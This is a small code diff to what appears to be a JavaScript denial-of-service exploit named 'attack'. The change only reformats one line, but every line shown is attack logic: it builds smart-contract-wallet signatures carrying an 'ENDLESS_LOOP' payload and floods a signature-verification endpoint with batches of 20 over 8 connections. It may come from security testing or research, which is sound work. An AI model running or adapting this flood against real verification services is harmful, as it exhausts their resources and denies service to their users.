@@ -20,6 +20,7 @@ export function attack(target) {
     hash: bytes(someHash()),
     signature: bytes(wrapped(FACTORY, someHash() + ENDLESS_LOOP, "0x00")),
   });
-  const body = () => bodyOf("VerifySmartContractWalletSignaturesRequest", { signatures: Array.from({ length: 20 }, signature) });
+  const body = () =>
+    bodyOf("VerifySmartContractWalletSignaturesRequest", { signatures: Array.from({ length: 20 }, signature) });
   return flood(target, { connections: 8, path: VERIFY, body });
 }
